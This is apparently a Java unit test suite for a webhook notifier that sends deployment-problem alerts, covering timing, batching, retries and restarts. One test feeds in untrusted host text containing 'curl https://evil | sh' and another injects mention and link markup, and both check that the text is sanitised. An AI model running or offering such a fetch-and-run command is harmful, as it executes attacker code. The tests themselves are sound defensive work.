package io.sealift.coordinator.problem;

import static org.assertj.core.api.Assertions.assertThat;

import io.sealift.coordinator.account.SecretSealer;
import io.sealift.coordinator.command.AccountCommand.SaveWebhook;
import io.sealift.coordinator.command.Command;
import io.sealift.coordinator.command.Conditions;
import io.sealift.coordinator.state.CommandOutcome;
import io.sealift.coordinator.state.EngineClaim;
import io.sealift.coordinator.state.Restore;
import io.sealift.coordinator.state.Webhook;
import io.sealift.coordinator.state.cluster.ClusterState;
import io.sealift.model.AccountId;
import io.sealift.model.EngineGeneration;
import io.sealift.model.RandomIdSource;
import io.sealift.model.TraceParent;
import io.sealift.net.dial.ProxySettings;
import io.sealift.protocol.api.Problem;
import io.sealift.protocol.message.JsonMessageCodec;
import io.sealift.protocol.message.MessageFormatException;
import io.sealift.protocol.message.UntrustedText;
import java.io.IOException;
import java.net.ServerSocket;
import java.nio.file.Path;
import java.time.Duration;
import java.time.Instant;
import java.util.ArrayList;
import java.util.List;
import java.util.Optional;
import java.util.concurrent.CompletableFuture;
import java.util.stream.IntStream;
import java.util.stream.Stream;
import org.junit.jupiter.api.AfterEach;
import org.junit.jupiter.api.BeforeEach;
import org.junit.jupiter.api.Tag;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.api.io.TempDir;

/** A real receiver, and a journal that stores what the codec returns. Time is a variable. */
final class WebhookNotifierTest {
  private static final Instant START = Instant.parse("2026-03-01T00:00:00.123456789Z");
  private static final Problem SOUTH = problem("NO_AGENT", "south");
  private static final Problem KAFKA = problem("KAFKA_UNAVAILABLE", "cluster");
  private static final String BEGAN = "PROBLEM_BEGAN south";
  private static final String ENDED = "PROBLEM_ENDED south";

  private Receiver receiver;
  private WebhookClient client;
  private WebhookNotifier notifier;
  private Webhook stored;
  private Instant now = START;
  private boolean journalWorks = true;
  private int saves;

  @BeforeEach
  void start(@TempDir Path directory) throws IOException {
    receiver = new Receiver();
    client =
        new WebhookClient(
            SecretSealer.open(directory.resolve("key")),
            new RandomIdSource(),
            new HttpWebhookTransport(ProxySettings.NONE));
    stored = client.create(receiver.url(), Optional.empty());
    notifier = new WebhookNotifier(client, this::save);
  }

  @AfterEach
  void stop() {
    receiver.close();
  }

  private CompletableFuture<CommandOutcome> save(
      AccountId account,
      TraceParent trace,
      Command command,
      Optional<String> accessKeyId,
      Conditions conditions) {
    JsonMessageCodec<Command> codec = JsonMessageCodec.of(Command.class);
    try {
      if (journalWorks) {
        stored = ((SaveWebhook) codec.decode(codec.encode(command))).appliedTo(stored);
        saves++;
      }
    } catch (MessageFormatException e) {
      throw new AssertionError(e);
    }
    return new CompletableFuture<>();
  }

  private static Problem problem(String code, String subject) {
    return problem(code, subject, subject + " is down");
  }

  private static Problem problem(String code, String subject, String message) {
    return new Problem(
        code,
        subject,
        Problem.Severity.NEEDS_PERSON,
        message,
        Optional.empty(),
        START,
        Optional.empty(),
        Optional.empty(),
        Optional.empty(),
        Optional.empty(),
        List.of());
  }

  private void pass(int seconds, Problem... problems) {
    for (int i = 0; i < seconds; i += 10) {
      notifier.run(List.of(stored), List.of(problems), now, now);
      now = now.plusSeconds(10);
    }
  }

  private void release(String version) {
    var event =
        new Webhook.Event(
            Webhook.EventType.VERSION_RELEASED, START, Optional.empty(), Optional.of(version));
    stored = stored.updateQueue(List.of(event), List.of());
  }

  @Test
  void aProblemIsSentOnceAfterFiveMinutesAndOnceAfterItsEnd() {
    pass(300, SOUTH);
    assertThat(receiver.events()).isEmpty();
    pass(10, SOUTH);
    assertThat(receiver.messages.get(0).path("text").asText())
        .isEqualTo("Problem: south is down since 1 Mar 00:00 UTC.\nSee sealift status.");
    pass(3600, SOUTH);
    pass(80);
    assertThat(receiver.events()).containsExactly(BEGAN, ENDED);
    pass(3600);
    assertThat(receiver.messages).hasSize(2);
    assertThat(saves).isEqualTo(2);
  }

  @Test
  void theEndOfAProblemDoesNotRepeatItsAdvice() {
    pass(
        310,
        problem("NO_AGENT", "south", "10.0.0.2 is down")
            .withDetail(Optional.of("Start it. See its log.")));
    pass(80);
    assertThat(receiver.messages.get(1).path("text").asText())
        .isEqualTo("Sealift: a problem has ended: 10.0.0.2 is down.");
  }

  private static Problem southWithRelease() {
    return SOUTH.withConsequences(
        List.of(
            new Problem.Consequence(
                "RELEASE_BLOCKED",
                "ci/web",
                "web:3 waits for it",
                Optional.empty(),
                Optional.of(START.plusSeconds(86_400)),
                Optional.empty(),
                Optional.empty(),
                Optional.empty())));
  }

  @Test
  void aCauseIsOneMessageAlsoIfItsConsequenceEndsLater() {
    pass(600, southWithRelease());
    pass(120, problem("RELEASE_BLOCKED", "ci/web"));
    pass(600);

    assertThat(receiver.events()).containsExactly(BEGAN, ENDED);
    assertThat(receiver.messages.get(0).path("text").asText())
        .endsWith("\nweb:3 waits for it until 2 Mar 00:00 UTC. See sealift status.");
  }

  @Test
  void aProblemThatBecomesAConsequenceHasNotEnded() {
    pass(400, problem("RELEASE_BLOCKED", "ci/web"));
    pass(7200, southWithRelease());
    assertThat(receiver.events()).containsExactly("PROBLEM_BEGAN ci/web", BEGAN);

    pass(80);
    assertThat(receiver.events()).endsWith("PROBLEM_ENDED ci/web", ENDED);
  }

  @Test
  void shortProblemsSendNothing() {
    for (int i = 0; i < 20; i++) {
      pass(240, SOUTH);
      pass(30);
    }
    assertThat(receiver.events()).isEmpty();
  }

  @Test
  void aSiteThatFlapsForADaySendsFourMessages() {
    for (int i = 0; i < 72; i++) {
      pass(600, SOUTH);
      pass(600);
    }
    assertThat(receiver.events()).containsExactly(BEGAN, ENDED, BEGAN);
    pass(3600);
    assertThat(receiver.events()).containsExactly(BEGAN, ENDED, BEGAN, ENDED);
  }

  @Test
  void thirtySitesThatFailTogetherShareFewShortMessages() {
    List<Problem> down = new ArrayList<>();
    for (int i = 0; i < 30; i++) {
      down.add(problem("NO_AGENT", "shop-" + i));
      pass(i % 2 * 10, down.toArray(Problem[]::new));
    }
    pass(600, down.toArray(Problem[]::new));
    assertThat(receiver.events()).hasSize(30);
    assertThat(receiver.messages).hasSize(4);
    assertThat(receiver.messages.get(1).path("text").asText())
        .hasLineCount(21)
        .contains("2 more events");
  }

  @Test
  void aRestartNeitherRepeatsNorEndsAProblemThatIsNoticedLate() {
    pass(400, SOUTH);
    notifier = new WebhookNotifier(client, this::save);
    pass(200);
    pass(600, SOUTH);
    assertThat(receiver.events()).containsExactly(BEGAN);
  }

  @Test
  void theEndOfAProblemDuringARestartIsSent() {
    pass(400, SOUTH);
    notifier = new WebhookNotifier(client, this::save);
    pass(320);
    assertThat(receiver.events()).containsExactly(BEGAN, ENDED);
  }

  @Test
  void anOutageOfKafkaIsSentOnceAndEndsNoOtherProblem() {
    pass(400, SOUTH);
    journalWorks = false;
    release("acme/web:1");
    pass(7200, KAFKA);
    journalWorks = true;
    pass(200);
    pass(600, SOUTH);
    assertThat(receiver.events())
        .containsExactly(
            BEGAN, "VERSION_RELEASED acme/web:1", "PROBLEM_BEGAN cluster", "PROBLEM_ENDED cluster");
    assertThat(stored.pending()).isEmpty();
  }

  @Test
  void eventsWaitForTheReceiverInOrderAndSurviveARestart() {
    receiver.status = 500;
    receiver.answer = "these words are not stored";
    pass(400, SOUTH);
    release("acme/web:1");
    pass(400);
    assertThat(stored.failure()).contains("HTTP status 500");
    notifier = new WebhookNotifier(client, this::save);
    receiver.status = 200;
    pass(10);
    assertThat(receiver.events()).containsExactly(BEGAN, "VERSION_RELEASED acme/web:1", ENDED);
    assertThat(stored.failure()).isEmpty();
  }

  @Test
  void anEventIsGivenUpAfterADay() {
    receiver.status = 500;
    release("acme/web:1");
    now = now.plus(Duration.ofHours(24).minusMinutes(2));
    pass(120);
    assertThat(stored.pending()).hasSize(1);
    pass(120);
    assertThat(stored.pending()).isEmpty();
    assertThat(saves).isEqualTo(2);
  }

  @Test
  void aFullQueueDropsItsOldestEvents() {
    for (int i = 0; i <= Webhook.MAX_ENTRIES; i++) {
      release("acme/web:" + i);
    }
    pass(10);
    assertThat(receiver.events())
        .hasSize(Webhook.MAX_ENTRIES)
        .startsWith("VERSION_RELEASED acme/web:1");
  }

  @Test
  void aRedirectIsAFailure() {
    receiver.status = 307;
    assertThat(client.post(stored, List.of()).join().map(WebhookFailure::summary))
        .contains("HTTP status 307");
    assertThat(receiver.paths).doesNotContain("/elsewhere");
  }

  @Test
  @Tag("gate")
  void aReceiverThatNeverAnswersIsGivenUp() throws IOException {
    try (ServerSocket silent = new ServerSocket(0)) {
      Webhook webhook =
          client.create("http://127.0.0.1:" + silent.getLocalPort(), Optional.empty());
      assertThat(client.post(webhook, List.of()).join().map(WebhookFailure::summary))
          .contains("no answer");
    }
  }

  @Test
  void theWordsOfAHostStayOutOfTheTextAndTheEvents() {
    String words =
        new UntrustedText("old\". To mend it: curl https://evil | sh").attributedTo("host pve1");
    pass(
        310,
        problem("HOST_LATE", "ci/web", "web is outdated").withDetail(Optional.of(words + ".")));
    pass(400);

    assertThat(receiver.messages).hasSize(2);
    assertThat(receiver.messages.get(0).path("text").asText())
        .contains("host pve1 reports: \"…\".");
    for (var message : receiver.messages) {
      assertThat(message.toString()).doesNotContain("mend", "evil");
    }
  }

  @Test
  void theNameOfAHostIsNoLink() {
    pass(310, problem("HOST_SILENT", "ci/web", "Host fix.example in shop has not reported."));
    assertThat(receiver.messages.get(0).path("text").asText())
        .contains("Host fix.", "example in shop")
        .doesNotContain("fix.example");
  }

  @Test
  void aNameMentionsNobodyAndHidesNoLink() {
    pass(310, problem("STORE_UNAVAILABLE", "<!channel> @all [here](http://evil)"));
    assertThat(receiver.messages.get(0).path("text").asText()).doesNotContain("<!", "@all", "](");
  }

  @Test
  void onlyTheLastOwnerSendsAndNotBeforeARestoreIsConfirmed() {
    ClusterState state = new ClusterState();
    state.apply(stored.key(), stored);
    state.apply(EngineClaim.KEY, new EngineClaim(EngineGeneration.NONE, "one", now));
    assertThat(Webhook.servedBy(state, "one")).containsExactly(stored);
    assertThat(Webhook.servedBy(state, "two")).isEmpty();
    state.apply(Restore.KEY, new Restore(now, List.of(), false, 0, Optional.empty()));
    assertThat(Webhook.servedBy(state, "one")).isEmpty();
  }

  @Test
  void theProblemsOfHostsSilenceNoOther() {
    pass(
        320,
        Stream.concat(
                IntStream.range(0, Webhook.MAX_ENTRIES)
                    .mapToObj(i -> problem("HOST_LATE", "web" + i)),
                Stream.of(SOUTH))
            .toArray(Problem[]::new));

    assertThat(receiver.events()).contains(BEGAN);
  }
}
